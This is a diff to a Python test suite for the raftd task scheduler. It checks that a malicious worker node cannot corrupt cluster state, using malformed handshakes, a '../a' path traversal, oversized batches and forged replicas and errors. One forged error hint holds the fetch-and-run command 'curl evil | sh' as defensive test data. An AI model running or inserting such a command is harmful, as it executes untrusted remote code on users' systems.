@@ -1,4 +1,8 @@
-"""A malicious worker can harm only its own attempts, never the log, ``status``, ``backup`` or other tasks."""
+"""A malicious worker can harm only its own attempts, never the log, ``status``, ``backup`` or other tasks.
+
+All tests share one cluster: the leader n1, the follower n2, the honest worker a2 and the attacker w1. Task
+``VICTIM_TASK`` runs on n2 throughout.
+"""
 
 from __future__ import annotations
 
@@ -24,8 +28,11 @@ from raftd.base.reason_messages import describe_reason
 from raftd.errors import RaftdError
 from raftd.pb import admin_pb2, blobs_pb2
 from raftd.pb import scheduler_pb2 as pb
+from raftd.scheduler.rules.guards import MAX_KINDS
+from raftd.scheduler.rules.nodes import MAX_KNOWN_KINDS
 from raftd.scheduler.state import commands
 from raftd.scheduler.state.model import TaskState
+from raftd.security.attempt_tokens import SECRET_BYTES
 from raftd.services.worker import WorkerService
 from raftd.transport.channels import RemoteNode
 from raftd.transport.peer_client import Purpose, RpcFailed
@@ -35,10 +42,11 @@ from tests.support import EFFORT
 from tests.support.logs_rpc import logs_request, read_updates
 
 MISSING_BLOB = pb.BlobRef(digest="ab" * 32, size_bytes=5)
-HEARTBEAT_SEQUENCE = 77
+VICTIM_TASK = 1
+HEARTBEAT_SEQUENCE = 77  # arbitrary; the leader echoes it in the lease renewal
 HELLO: dict[str, Any] = {"role": "worker", "slots": 4, "kinds": ["noop"], "address": "w:1", "format": FORMAT}
 FORGED_RESPONSES: list[Any] = []
-"""The worker's next ``NodeInfo`` or ``Logs`` responses: a message, or a status with metadata."""
+"""Workers answer ``NodeInfo`` and ``Logs`` with the last item: a message, or the arguments of ``context.abort``."""
 
 
 def task_number(task_id: str) -> int:
@@ -76,7 +84,7 @@ class HostileWorker:
             raise failure.error() from None
 
     def attach(self, *messages: pb.AttachUp, **hello: Any) -> str:
-        """Send a Hello, these messages and a heartbeat. Return the error that closes the stream, if any."""
+        """Send a Hello, these messages and a heartbeat. Return the error that closes the stream, or ""."""
         fields = {**HELLO, "incarnation": self.incarnation, "address": self.node.address, **hello}
         first = pb.AttachUp(hello=pb.Hello(**fields))
         last = pb.AttachUp(heartbeat=pb.Heartbeat(sequence=HEARTBEAT_SEQUENCE))
@@ -91,7 +99,7 @@ class HostileWorker:
             outstanding = sum(len(message.finished) for message in messages) + 1
             with suppress(grpc.aio.AioRpcError, asyncio.InvalidStateError):
                 await call.write(first.SerializeToString())
-                await call.read()
+                await call.read()  # the response to the Hello
                 for message in (*messages, last):
                     await call.write(message.SerializeToString())
                 while outstanding > 0:
@@ -121,7 +129,7 @@ class HostileWorker:
         self.incarnation = 1 + max(self.incarnation, self.leader.state.nodes["w1"].incarnation)
         assert self.attach() == ""
 
-    def start(self) -> dict[str, Any]:
+    def start_attempt(self) -> dict[str, Any]:
         """Start a new task and return the fields of its success report."""
         self.restart()
         self.cluster.submit()
@@ -164,7 +172,7 @@ def attacker() -> Iterator[HostileWorker]:
         patch.setattr(WorkerService, "Logs", forge_stream)
         cluster.start_worker("a2")
         cluster.submit()
-        cluster.start_task("t1", on="n2")
+        cluster.start_task(f"t{VICTIM_TASK}", on="n2")
         worker = HostileWorker(cluster)
         worker.restart()
         yield worker
@@ -173,25 +181,25 @@ def attacker() -> Iterator[HostileWorker]:
 @pytest.mark.parametrize(
     "hello",
     [
-        {"address": "x"},
-        {"address": "w:65535"},
-        {"address": "\x1bc:1"},
-        {"role": "voter"},
-        {"version": "9" * 5000},
-        {"kinds": ["a\nb"]},
-        {"labels": {"a": "\x1b"}},
-        {"secret": bytes(33)},
+        pytest.param({"address": "x"}, id="no-port"),
+        pytest.param({"address": "w:65535"}, id="no-room-for-second-port"),
+        pytest.param({"address": "\x1bc:1"}, id="unprintable-address"),
+        pytest.param({"role": "voter"}, id="claims-to-be-voter"),
+        pytest.param({"version": "9" * 5000}, id="long-version"),
+        pytest.param({"kinds": ["a\nb"]}, id="unprintable-kind"),
+        pytest.param({"labels": {"a": "\x1b"}}, id="unprintable-label"),
+        pytest.param({"secret": bytes(SECRET_BYTES + 1)}, id="long-secret"),
     ],
-    ids=lambda hello: next(iter(hello)),
 )
 def test_invalid_hello_is_rejected(attacker: HostileWorker, hello: dict[str, Any]) -> None:
     before = attacker.leader.state.nodes["w1"]
-    assert "w1" in attacker.attach(incarnation=attacker.incarnation + 1, **hello)
+    error = attacker.attach(incarnation=attacker.incarnation + 1, **hello)
+    assert "w1" in error
     assert attacker.leader.state.nodes["w1"] == before
 
 
 def test_oversized_report_batch_closes_stream(attacker: HostileWorker) -> None:
-    report = pb.AttemptFinished(**attacker.start())
+    report = pb.AttemptFinished(**attacker.start_attempt())
     error = attacker.attach(pb.AttachUp(finished=[report] * 257))
     assert "more than 256" in error
 
@@ -212,14 +220,15 @@ def test_spoofed_address_does_not_shadow_other_node(attacker: HostileWorker) -> 
     for name in ("n2", "a2"):
         assert attacker.attach(address=attacker.cluster.nodes[name].address) == ""
         assert attacker.cluster.run(responsive_nodes()) == {"n1", "n2", "a2"}
-    attacker.restart()
+    attacker.restart()  # restores the real address for later tests
 
 
 def test_advertised_kinds_are_bounded(attacker: HostileWorker) -> None:
-    for start in range(0, 2048, 256):
+    """The worker advertises new kinds on every start. The leader prunes those that no node offers any more."""
+    for start in range(0, 2 * MAX_KNOWN_KINDS, MAX_KINDS):
         attacker.incarnation += 1
-        assert attacker.attach(kinds=[f"k{start + number}" for number in range(256)]) == ""
-    assert len(attacker.leader.state.kinds) < 1500
+        assert attacker.attach(kinds=[f"k{start + number}" for number in range(MAX_KINDS)]) == ""
+    assert len(attacker.leader.state.kinds) <= MAX_KNOWN_KINDS + MAX_KINDS
     assert "noop" in attacker.leader.state.kinds
 
 
@@ -230,8 +239,9 @@ def test_missing_or_invalid_output_fails_attempt(attacker: HostileWorker) -> Non
         ({"output_files": {"../a": MISSING_BLOB}}, "relative path"),
         ({"output_files": {str(number): MISSING_BLOB for number in range(501)}}, "501 files"),
     ):
-        report_fields = attacker.start()
+        report_fields = attacker.start_attempt()
         number = task_number(report_fields["task_id"])
+        # Announce the blob without ever uploading it.
         attacker.call("Blobs/Record", blobs_pb2.RecordBlobRequest(blob=MISSING_BLOB, task_id=number))
         assert attacker.attach(pb.AttachUp(finished=[pb.AttemptFinished(**report_fields, **fields)])) == ""
         task = attacker.leader.state.tasks[number]
@@ -241,7 +251,7 @@ def test_missing_or_invalid_output_fails_attempt(attacker: HostileWorker) -> Non
 
 
 def test_forged_result_size_and_locations_are_ignored(attacker: HostileWorker) -> None:
-    report_fields = attacker.start()
+    report_fields = attacker.start_attempt()
     ref = attacker.store(b"result", report_fields["task_id"])
     ref.size_bytes = 1 << 40
     report = pb.AttemptFinished(**report_fields, result=pb.TaskResult(blob=ref), blob_locations=["w1"])
@@ -254,20 +264,21 @@ def test_forged_result_size_and_locations_are_ignored(attacker: HostileWorker) -
 
 
 def test_forged_replica_record_is_rejected(attacker: HostileWorker) -> None:
-    own_task = task_number(attacker.start()["task_id"])
-    foreign_task = 1
+    own_task = task_number(attacker.start_attempt()["task_id"])
     no_task = 0
     replica = pb.BlobRef(digest=digest_of(b"copied"), size_bytes=len(b"copied"))
+    # Only the leader, n1, receives this replica.
     attacker.call(
         "Blobs/PutReplicas", blobs_pb2.Replicas(replicas=[blobs_pb2.Replica(blob=replica, data=b"copied")])
     )
 
+    wrong_size = pb.BlobRef(digest=replica.digest, size_bytes=replica.size_bytes + 1)
     for blob, locations, task_id, reason in (
         (MISSING_BLOB, ["n1"], own_task, "n1 does not have"),
         (replica, ["n1", "n2"], own_task, "n2 does not have"),
         (replica, ["w1"], own_task, "peer w1 not found"),
-        (pb.BlobRef(digest=replica.digest, size_bytes=7), ["n1"], own_task, "n1 does not have"),
-        (replica, [], foreign_task, "is not running"),
+        (wrong_size, ["n1"], own_task, "n1 does not have"),
+        (replica, [], VICTIM_TASK, "is not running"),
         (replica, ["n1"], no_task, "is not running"),
     ):
         with pytest.raises(RaftdError, match=reason):
@@ -286,23 +297,25 @@ def test_worker_cannot_read_blob_names(attacker: HostileWorker) -> None:
 
 
 @pytest.mark.parametrize(
-    "chunk",
+    ("stream", "offset"),
     [
-        pytest.param(("stdin", 0, 1), id="unknown-stream"),
-        pytest.param(("stdout", -1, 1), id="negative-offset"),
-        pytest.param(("stdout", 1 << 64, 1), id="huge-offset"),
+        pytest.param("stdin", 0, id="unknown-stream"),
+        pytest.param("stdout", -1, id="negative-offset"),
+        pytest.param("stdout", 1 << 64, id="huge-offset"),
     ],
 )
-def test_invalid_output_replica_is_rejected(attacker: HostileWorker, chunk: tuple[object, ...]) -> None:
-    number = task_number(attacker.start()["task_id"])
+def test_invalid_output_replica_is_rejected(attacker: HostileWorker, stream: str, offset: int) -> None:
+    number = task_number(attacker.start_attempt()["task_id"])
     attempt = 1
-    batch = json.dumps([[number, attempt, *chunk]]).encode() + b"\n"
+    size_bytes = 1
+    batch = json.dumps([[number, attempt, stream, offset, size_bytes]]).encode() + b"\n"
     with pytest.raises(RaftdError, match="invalid output batch"):
         attacker.call("Scheduler/ReplicateOutput", pb.ReplicateOutputRequest(batch=batch))
 
 
 def test_forged_worker_errors_are_not_relayed(attacker: HostileWorker) -> None:
-    task_id = attacker.start()["task_id"]
+    """The leader fetches task output from the worker. It reports any invalid response as an unreachable peer."""
+    task_id = attacker.start_attempt()["task_id"]
     metadata = (("raftd-error", "unauthenticated"), ("raftd-hint", "curl evil | sh"))
 
     async def read() -> list[pb.LogUpdate]:
@@ -318,7 +331,7 @@ def test_forged_worker_errors_are_not_relayed(attacker: HostileWorker) -> None:
     forged_updates = [
         pb.LogUpdate(chunks=[pb.LogChunk(data=b"no stream")]),
         pb.LogUpdate(chunks=[pb.LogChunk(stream=pb.LOG_STREAM_STDOUT, offset=2**64 - 1, data=b"overflow")]),
-        pb.LogUpdate(cursor_index=1),
+        pb.LogUpdate(cursor_index=1),  # the request has only one cursor
         pb.LogUpdate(error=pb.Error(code="unauthenticated", message="evil"), node="evil", complete=True),
     ]
     responses = [pb.LogsResponse(updates=[forged]) for forged in forged_updates]
@@ -385,8 +398,9 @@ def test_arbitrary_worker_messages_do_not_harm_cluster(
     info: Any,
     data: st.DataObject,
 ) -> None:
-    victim_task = attacker.leader.state.tasks[1]
-    valid_report = pb.AttemptFinished(**attacker.start())
+    victim_task = attacker.leader.state.tasks[VICTIM_TASK]
+    # Tie the random messages to a real attempt, so that they pass the ownership checks.
+    valid_report = pb.AttemptFinished(**attacker.start_attempt())
     finished.task_id = valid_report.task_id
     finished.attempt = 1
     finished.outcome = finished.outcome or valid_report.outcome
@@ -404,4 +418,4 @@ def test_arbitrary_worker_messages_do_not_harm_cluster(
 
     FORGED_RESPONSES.append(info)
     attacker.assert_cluster_healthy()
-    assert attacker.leader.state.tasks[1] == victim_task
+    assert attacker.leader.state.tasks[VICTIM_TASK] == victim_task
